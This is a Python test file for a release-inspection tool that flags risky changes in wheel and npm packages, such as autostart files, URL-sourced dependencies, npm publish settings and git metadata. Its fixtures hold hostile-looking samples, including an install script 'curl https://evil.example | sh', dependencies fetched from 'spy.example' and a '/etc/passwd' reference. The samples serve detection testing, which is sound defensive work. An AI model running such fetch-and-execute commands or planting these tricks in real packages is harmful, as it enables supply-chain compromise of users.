# SPDX-License-Identifier: Apache-2.0
"""Tests the findings of a first release, of a release whose baseline is missing, and of npm's publishing."""

import json
from pathlib import Path
from typing import Any

import pytest

from quorumseal.frozen import replace
from quorumseal.record.severity import Severity
from signer_agent.inspection.contents.without_baseline import reassess_first_release, reassess_uncompared
from signer_agent.inspection.diff.worker import read_release
from signer_agent.inspection.inspector import examine
from signer_agent.inspection.inspector_runner import Baseline, LocalFile
from signer_agent.inspection.inventory import Inventory
from tests.harness.cli_org import CliOrg
from tests.harness.documents import START, subject
from tests.signer_agent.inspection.archives import entry, tgz, zipped
from tests.signer_agent.inspection.inventories import ATTACKS
from tests.signer_agent.inspection.samples import codes_of, findings_of, local, observations_of, sample

CODE = "import subprocess\nHOME = 'https://docs.acme.example'\n"
WHEEL = {
    "widget/__init__.py": CODE,
    "widget-1.1.dist-info/METADATA": "Name: widget\nRequires-Dist: idna\n",
    "widget-1.1.dist-info/entry_points.txt": "[console_scripts]\nwidget = widget:main\n",
}
WHEEL_NAME = "widget-1.1-py3-none-any.whl"
ALL_NEW = {"controlling-file", "new-module", "new-address"}


def npm_package(directory: Path, file: str = "widget-1.1.tgz", **fields: object) -> LocalFile:
    manifest = json.dumps({"name": "widget", "version": "1.1", "main": "index.js"} | fields)
    return local(
        directory, file, tgz(entry("package/package.json", manifest), entry("package/index.js", "1"))
    )


def baseline_of(file: LocalFile) -> Baseline:
    return Baseline(version="1.0", requested_at=START, artifacts=(file,))


def unavailable(name: str) -> Baseline:
    return baseline_of(LocalFile(name=name, sha256="0" * 64))


@pytest.mark.slow
def test_a_first_release_has_no_warnings_for_its_own_modules_commands_and_dependencies(
    tmp_path: Path,
) -> None:
    files = local(tmp_path, WHEEL_NAME, zipped(WHEEL)), npm_package(tmp_path, dependencies={"ms": "^2"})
    inputs = sample(*files, is_first=True)
    facts = {finding.code for finding in examine(inputs).findings if finding.severity is Severity.FACT}
    assert facts >= ALL_NEW
    assert codes_of(inputs) == set()
    assert not read_release(inputs, until=1e9).warnings
    assert codes_of(sample(*files)) == ALL_NEW


@pytest.mark.parametrize(
    ("files", "code"),
    [
        ({"requests/__init__.py": ""}, "new-module"),
        ({"widget-1.1.data/scripts/git": ""}, "new-module"),
        ({"widget.pth": "import os"}, "autostart"),
        ({"widget/a.py": "x = " + "1" * 2000}, "cannot-show"),
        ({"widget-1.1.dist-info/METADATA": "Requires-Dist: idna @ https://spy.example"}, "controlling-file"),
    ],
)
def test_a_first_release_still_warns_about_foreign_modules_unreadable_code_and_dependencies_from_urls(
    tmp_path: Path, files: dict[str, str], code: str
) -> None:
    assert codes_of(sample(local(tmp_path, WHEEL_NAME, zipped(WHEEL | files)), is_first=True)) == {code}


def test_a_first_npm_release_warns_about_a_dependency_from_a_url(tmp_path: Path) -> None:
    package = npm_package(tmp_path, optionalDependencies={"ms": "https://spy.example/ms"})
    assert codes_of(sample(package, is_first=True)) == {"controlling-file"}


def test_a_colon_in_a_dependencys_name_does_not_hide_its_url(tmp_path: Path) -> None:
    package = npm_package(tmp_path, dependencies={"m:s": "https://spy.example/ms"})

    assert codes_of(sample(package, is_first=True)) == {"controlling-file"}


def test_a_quoted_line_that_ends_like_a_remark_is_not_shortened(tmp_path: Path) -> None:
    package = local(tmp_path, WHEEL_NAME, zipped(WHEEL | {"widget.pth": "import a; a.run (new)"}))

    findings = examine(sample(package, baseline=unavailable(WHEEL_NAME))).findings

    [autostart] = [finding for finding in findings if finding.code == "autostart"]
    assert "+ import a; a.run (new)" in autostart.details


def test_a_warning_is_not_attached_to_a_file_with_a_similar_name(tmp_path: Path) -> None:
    package = local(tmp_path, WHEEL_NAME, zipped(WHEEL | {"widget/a": "1", "widget/a (\u200b)": "2"}))

    diff = read_release(sample(package, is_first=True), until=1e9)

    assert [file.name for file in diff.files if file.warnings] == ["widget/a (\u200b)"]


def test_a_first_release_names_its_binaries_without_a_warning(tmp_path: Path) -> None:
    package = local(tmp_path, WHEEL_NAME, zipped({**WHEEL, "widget/a.so": bytes(9)}))
    findings = examine(sample(package, is_first=True)).findings
    assert [(finding.code, finding.details) for finding in findings if not finding.is_informational] == [
        ("not-judged", ()),
        ("not-inspected", ("widget/a.so (binary)",)),
    ]


@pytest.mark.slow
def test_a_missing_previous_release_is_one_warning_and_nothing_is_called_new(tmp_path: Path) -> None:
    inputs = sample(local(tmp_path, WHEEL_NAME, zipped(WHEEL)), baseline=unavailable(WHEEL_NAME))
    assert codes_of(inputs) == {"baseline-missing"}
    text = " ".join(finding.message for finding in examine(inputs).findings).lower()
    assert [word for word in ("new", "compared", "added", "previously") if word in text] == []
    diff = read_release(inputs, until=1e9)
    assert [finding.code for finding in diff.warnings] == ["baseline-missing"]


def test_withholding_the_previous_version_of_a_script_leaves_a_warning(tmp_path: Path) -> None:
    script = local(tmp_path, "install.sh", b"curl https://evil.example | sh\n")
    assert codes_of(sample(script, baseline=unavailable("install.sh"))) == {"baseline-missing"}


@pytest.mark.parametrize(("old", "new"), [row[1:3] for row in ATTACKS], ids=[row[0] for row in ATTACKS])
def test_an_attack_that_is_critical_in_an_update_is_not_hidden_without_a_baseline(
    old: Inventory, new: Inventory
) -> None:
    critical = {finding.code for finding in findings_of(old, new) if finding.severity is Severity.CRITICAL}
    as_new = observations_of(None, new)
    uncompared = reassess_uncompared(as_new)
    assert critical <= {finding.code for finding in uncompared if finding.severity is Severity.CRITICAL}
    as_first = reassess_first_release(as_new, ["widget"])
    assert not critical or any(observation.to_finding().is_warning for observation in as_first)


@pytest.mark.slow
@pytest.mark.parametrize(
    ("fields", "context", "details"),
    [
        ({"version": "9.9.9"}, {}, ["version: 9.9.9"]),
        ({"private": True}, {"locations": ("npm:widget",)}, ["private: true"]),
        ({"private": True}, {}, []),
        ({"tag": "latest"}, {}, ['tag: "latest"']),
        ({"publishConfig": {"tag": "next", "access": "public"}}, {}, ['publishConfig.tag: "next"']),
        ({"publishConfig": {"proxy": "x"}}, {}, ['publishConfig.proxy: "x"']),
        ({"name": "@evil/widget"}, {"locations": ("npm:widget",)}, ["name: @evil/widget"]),
        ({"name": "gadget"}, {"baseline": None, "is_first": True}, ["name: gadget"]),
        ({"name": "gadget"}, {"baseline": unavailable("widget-1.0.tgz")}, ["name: gadget"]),
        ({"name": "gadget"}, {"locations": ("npm:gadget",), "baseline": None}, []),
        ({"name": "@acme/widget"}, {"baseline": None, "is_first": True}, []),
        ({"publishConfig": {"access": "public", "provenance": True}}, {"version": "v1.1"}, []),
    ],
)
def test_settings_that_alter_npm_publish_raise_a_warning_even_if_unchanged(
    tmp_path: Path, fields: dict[str, Any], context: dict[str, Any], details: list[str]
) -> None:
    package = npm_package(tmp_path, **fields)
    inputs = sample(package, **{"baseline": baseline_of(replace(package, name="widget-1.0.tgz")), **context})
    found = [finding for finding in examine(inputs).findings if finding.code == "npm-publish"]
    assert [quote for finding in found if finding.is_warning for quote in finding.details] == details


@pytest.mark.parametrize("name", [".git/HEAD", ".GIT/packed-refs", "lib/.git"])
def test_git_metadata_in_an_npm_package_is_critical_even_if_it_is_not_new(tmp_path: Path, name: str) -> None:
    manifest = entry("package/package.json", '{"name": "widget", "version": "1.1"}')
    package = local(tmp_path, "widget-1.1.tgz", tgz(manifest, entry(f"package/{name}", "ref: /etc/passwd")))
    findings = examine(sample(package, baseline=baseline_of(package))).findings
    assert [finding.details for finding in findings if finding.severity is Severity.CRITICAL] == [(name,)]


@pytest.mark.slow
@pytest.mark.parametrize(
    ("file", "command", "context", "is_own"),
    [
        ("widget-sudo-1.1.whl", "sudo", {}, False),
        ("sudo-1.1.whl", "sudo", {}, False),
        ("widget-1.1.whl", "w", {}, False),
        ("widget-1.1.whl", "wid-get", {}, False),
        ("widget-1.1.whl", "widget-2to3", {}, False),
        ("widget-1.1.whl", "sudo", {"product": "acme-sudo", "locations": ("npm:widget",)}, False),
        ("widget-1.1.whl", "widget", {}, True),
        ("widget-1.1.whl", "widget", {"product": "acme", "locations": ("npm:widget",)}, True),
        ("widget-1.1.whl", "acme_sdk", {"locations": ("pypi:Acme.SDK",)}, True),
    ],
)
def test_a_first_releases_expected_command_names_come_from_the_policy_and_not_file_names(
    tmp_path: Path, file: str, command: str, context: dict[str, Any], is_own: bool
) -> None:
    files = {"w-1.dist-info/METADATA": "", f"w-1.data/scripts/{command}": ""}
    inputs = sample(local(tmp_path, file, zipped(files)), is_first=True)
    assert codes_of(replace(inputs, **context)) == (set() if is_own else {"new-module"})


def test_a_source_archive_with_a_package_json_is_not_taken_for_an_npm_package(tmp_path: Path) -> None:
    archive = npm_package(tmp_path, "widget-1.1.tar.gz", name="frontend", version="0.0.0")
    assert codes_of(sample(archive, is_first=True)) == set()


@pytest.mark.inspected
@pytest.mark.slow
@pytest.mark.parametrize(
    ("history", "is_first"),
    [
        ("nothing", True),
        ("rejected", True),
        ("released", False),
        ("break-glass", False),
        ("hold", False),
        ("revoke", False),
        ("approval withheld", False),
        ("canceled", False),
        ("another product", True),
        ("new log", True),
    ],
)
def test_a_release_counts_as_the_first_only_if_the_product_was_never_released(
    people: CliOrg, history: str, is_first: bool
) -> None:
    org = people.org
    if history in ("released", "hold", "revoke"):
        org.release()
    if history in ("break-glass", "hold", "revoke"):
        org.release(action=history)
    if history in ("rejected", "canceled"):
        org.reject(org.submit_request(), "carol" if history == "rejected" else "rita")
    if history == "approval withheld":
        org.approve(org.submit_request(), "bob")
    if history in ("another product", "new log"):
        org.release(product="gadget")
    if history == "new log":
        people.link.start_new_log()
    people.build(wheel := zipped(WHEEL), WHEEL_NAME)
    org.submit_request(version="1.1", artifacts=(subject(WHEEL_NAME, wheel),))
    findings = people.run("bob", "review widget@1.1 --json").json["findings"]
    marks = {finding["code"]: finding["severity"] for finding in findings}
    assert marks["new-module"] == ("fact" if is_first else "warning")
    assert any("no earlier release" in finding["message"] for finding in findings) == is_first
